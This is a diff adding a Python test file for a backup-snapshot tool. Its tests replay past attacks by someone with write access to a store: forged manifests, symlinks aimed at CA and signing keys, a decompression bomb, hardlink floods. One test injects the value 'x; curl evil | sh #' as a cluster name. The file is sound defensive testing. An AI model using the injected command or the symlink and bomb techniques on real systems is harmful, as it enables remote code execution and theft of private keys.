@@ -1,0 +1,200 @@
+"""Someone who can write to a store, but has no keys (see SECURITY.md). Each test is an attack that once worked."""
+
+from __future__ import annotations
+
+import json
+import os
+import tracemalloc
+from collections.abc import Callable
+from datetime import timedelta
+from pathlib import Path
+
+import pytest
+
+from tasks.errors import ManifestError, Refused, StoreError, StoreMissing
+from tasks.snapshots.catalog.find import lost_snapshots_remedy
+from tasks.snapshots.catalog.latest import find_latest_stored_state, stale_backup_error
+from tasks.snapshots.catalog.recovery_target import find_recovery_windows
+from tasks.snapshots.catalog.segments import encode_segment, parse_segment_listing, read_segment
+from tasks.snapshots.download.fetch import copy_signed_objects, copy_snapshot
+from tasks.snapshots.format.codec import SnapshotCodec, compress_and_encrypt
+from tasks.snapshots.format.manifest import manifest_key
+from tasks.snapshots.stores.base import MAX_SMALL_OBJECT_BYTES
+from tasks.snapshots.stores.directory import DirectoryStore
+from tests.support.snapshots.segments import LINEAGE, add, changes, snapshot
+from tests.support.snapshots.store_builder import KEY, NOW, STRANGER, TRUSTED, add_stored_snapshot, catalog_of, only
+
+HOUR = timedelta(hours=1)
+
+
+@pytest.fixture
+def store(tmp_path: Path) -> DirectoryStore:
+    """With a record of the newest snapshot on this machine."""
+    (tmp_path / "store").mkdir()
+    return DirectoryStore("local", tmp_path / "store", "prod-a", tmp_path / "state" / "local")
+
+
+@pytest.fixture
+def attacker(tmp_path: Path) -> DirectoryStore:
+    return DirectoryStore("local", tmp_path / "store", "prod-a")
+
+
+@pytest.mark.parametrize("key", [None, STRANGER], ids=["unsigned", "signed by another key"])
+def test_a_forged_manifest_does_not_hide_that_the_newest_backup_is_missing(
+    store: DirectoryStore, attacker: DirectoryStore, key: object
+) -> None:
+    """Its id is newer, and its start older: nothing reported the deleted one, and `latest` was an older state."""
+    (store_state := Path(store.where).parents[1] / "state").mkdir()
+    _, newest = add_stored_snapshot(store, NOW - HOUR), add_stored_snapshot(store, NOW)
+    assert catalog_of(store).state == "present"
+    assert list(store_state.iterdir())
+    attacker.delete(manifest_key(newest.id))
+    add_stored_snapshot(attacker, NOW + HOUR, key=key, started=1.0, finished=2.0)  # type: ignore[arg-type]
+    catalog = catalog_of(store)
+    assert catalog.state == "missing"
+    assert isinstance(stale_backup_error([catalog], find_latest_stored_state([catalog], NOW)), Refused)
+
+
+def test_a_forged_name_of_the_cluster_is_not_in_any_command(store: DirectoryStore, attacker: DirectoryStore) -> None:
+    add_stored_snapshot(attacker, NOW, key=None, cluster="x; curl evil | sh #")
+    assert lost_snapshots_remedy(catalog_of(store)).startswith("find out who")
+    assert "evil" not in repr(catalog_of(store))
+
+
+def test_a_manifest_whose_name_is_no_date_stops_nothing(store: DirectoryStore, attacker: DirectoryStore) -> None:
+    good = add_stored_snapshot(store, NOW)
+    attacker.put("manifests/99999999T999999Z-00000000.json", b"{}")
+    catalog = catalog_of(store)
+    assert [entry.id for entry in catalog.entries] == [good.id]
+
+
+def secret_in(place: Path) -> bool:
+    return any(b"PRIVATE" in path.read_bytes() for path in place.rglob("*") if path.is_file())
+
+
+def test_links_in_a_store_are_not_followed(store: DirectoryStore, tmp_path: Path) -> None:
+    """`snapshots copy` put the CA's key and the signing key into the second store."""
+    made, home, secrets = add_stored_snapshot(store, NOW, pinned=True), Path(store.where), tmp_path / "secrets"
+    secrets.mkdir()
+    (secrets / "ca.key").write_text("PRIVATE")
+    (secrets / "x.json").write_text("PRIVATE")
+    for link, target in {
+        "manifests/20270101T000000Z-00000000.json": "ca.key",
+        "changes/1.20270101T000000Z-00000000/1-2-3-4.01234567.zst": "ca.key",
+        f"bundles/{made.id}.age": "ca.key",
+        f"marks/{made.id}/pin-x.json": "ca.key",
+        "restores": "",
+        "data/20270101T000000Z-00000000": "",
+    }.items():
+        (home / link).parent.mkdir(parents=True, exist_ok=True)
+        (home / link).symlink_to(secrets / target)
+    for key in ("restores/ca.key", f"bundles/{made.id}.age"):
+        with pytest.raises(StoreMissing):
+            store.get(key)
+        assert store.head(key) is None
+        store.delete(key)
+    assert {one.key for one in store.list("")} == {
+        manifest_key(made.id),
+        made.object,
+        *(f"marks/{made.id}/{pin}.json" for pin in only(store).verification.pins),
+    }
+    with pytest.raises(StoreError, match="symbolic links are not followed"):
+        store.put("restores/new.json", b"{}")
+    store.sweep(NOW + 9999 * HOUR)
+    assert sorted(path.name for path in secrets.iterdir()) == ["ca.key", "x.json"]
+
+
+def test_a_copy_has_only_what_is_signed(store: DirectoryStore, tmp_path: Path) -> None:
+    """Whoever can write to the store can also put files there that are no links."""
+    made, offsite = add_stored_snapshot(store, NOW), DirectoryStore("offsite", tmp_path / "offsite", "prod-a")
+    for key in (
+        "changes/1.20270101T000000Z-00000000/1-2-3-4.01234567.zst",
+        "restores/x/begun.json",
+        f"marks/{made.id}/pin-x.json",
+    ):
+        store.put(key, b"PRIVATE")
+    for folder in ("changes/", "restores/"):
+        assert copy_signed_objects(store, offsite, folder, TRUSTED) == 0
+    copy_snapshot(only(store), store, offsite, catalog_of(offsite), KEY, lambda: NOW)
+    assert not secret_in(tmp_path / "offsite")
+    store.put(f"bundles/{made.id}.age", b"PRIVATE")
+    offsite.delete(made.object)
+    with pytest.raises(ManifestError, match="exchanged or modified"):
+        copy_snapshot(only(store), store, offsite, catalog_of(offsite), KEY, lambda: NOW)
+    assert not secret_in(tmp_path / "offsite")
+
+
+def test_a_named_pipe_does_not_stop_a_run(store: DirectoryStore) -> None:
+    add_stored_snapshot(store, NOW)
+    os.mkfifo(Path(store.where) / "manifests" / "20270101T000000Z-00000000.json")
+    assert len(catalog_of(store).entries) == 1
+    with pytest.raises(StoreMissing):
+        store.get("manifests/20270101T000000Z-00000000.json")
+
+
+def peak_of(work: Callable[[], object]) -> int:
+    """Peak of memory that Python allocates meanwhile, in bytes."""
+    tracemalloc.start()
+    try:
+        work()
+        return tracemalloc.get_traced_memory()[1]
+    finally:
+        tracemalloc.stop()
+
+
+def test_the_times_of_stored_changes_can_not_be_changed(store: DirectoryStore) -> None:
+    """They were only in the name: "minute 30" restored another revision."""
+    base = snapshot(store, NOW - HOUR, 10)
+    add(store, changes(10, 20, NOW - HOUR, lineage=f"{LINEAGE}.{base}"))
+    (listed,) = store.list("changes/")
+    began = f"{(NOW - HOUR).timestamp() * 1000:.0f}"
+    assert began in listed.key
+    store.put(listed.key.replace(began, str(int(began) - 600_000)), store.get(listed.key))
+    store.delete(listed.key)
+    (segment,) = parse_segment_listing("local", store.list("changes/"), TRUSTED)
+    with pytest.raises(ManifestError, match="modified after the trusted key signed it"):
+        read_segment(segment, store, None)
+
+
+def test_a_forged_name_does_not_hide_that_no_changes_are_stored(store: DirectoryStore) -> None:
+    base = snapshot(store, NOW - HOUR, 10)
+    add(store, changes(10, 20, NOW - HOUR, lineage=f"{LINEAGE}.{base}"))
+    (end,) = (end for _, end in find_recovery_windows(catalog_of(store)))
+    name, _ = encode_segment(changes(20, 30, NOW, lineage=f"{LINEAGE}.{base}"), None, KEY)
+    store.put(name, b"forged")
+    assert [found for _, found in find_recovery_windows(catalog_of(store))] == [end]
+
+
+def test_a_small_object_that_decompresses_to_gigabytes(store: DirectoryStore) -> None:
+    """It was decompressed before its signature was checked: 32 KB took 3.2 GB."""
+    base = snapshot(store, NOW - HOUR, 10)
+    name, _ = encode_segment(changes(10, 20, NOW, lineage=f"{LINEAGE}.{base}"), None, KEY)
+    store.put(name, compress_and_encrypt(bytes(300 << 20), SnapshotCodec("zstd")))
+    (segment,) = parse_segment_listing("local", store.list("changes/"), TRUSTED)
+
+    def read() -> None:
+        with pytest.raises(ManifestError, match="not signed"):
+            read_segment(segment, store, None)
+
+    assert peak_of(read) < 4 << 20
+
+
+def test_many_names_of_one_large_manifest(store: DirectoryStore) -> None:
+    """250 links took 1.2 GB."""
+    good, folder = add_stored_snapshot(store, NOW), Path(store.where) / "manifests"
+    (folder / "large").write_bytes(
+        json.dumps({"manifest": dict.fromkeys(map(str, range(70_000)))}).encode()[:MAX_SMALL_OBJECT_BYTES]
+    )
+    for number in range(250):
+        (folder / f"20270101T000000Z-{number:08x}.json").hardlink_to(folder / "large")
+    assert peak_of(lambda: catalog_of(store)) < 60 << 20
+    assert [entry.id for entry in catalog_of(store).entries] == [good.id]
+
+
+def test_a_listing_without_end(store: DirectoryStore, monkeypatch: pytest.MonkeyPatch) -> None:
+    monkeypatch.setattr("tasks.snapshots.stores.base.MAX_LISTED_OBJECTS", 5)
+    add_stored_snapshot(store, NOW)
+    for number in range(6):
+        store.put(f"marks/{number}/x", b"")
+    with pytest.raises(StoreError, match="more than 5 objects in marks/"):
+        catalog_of(store)
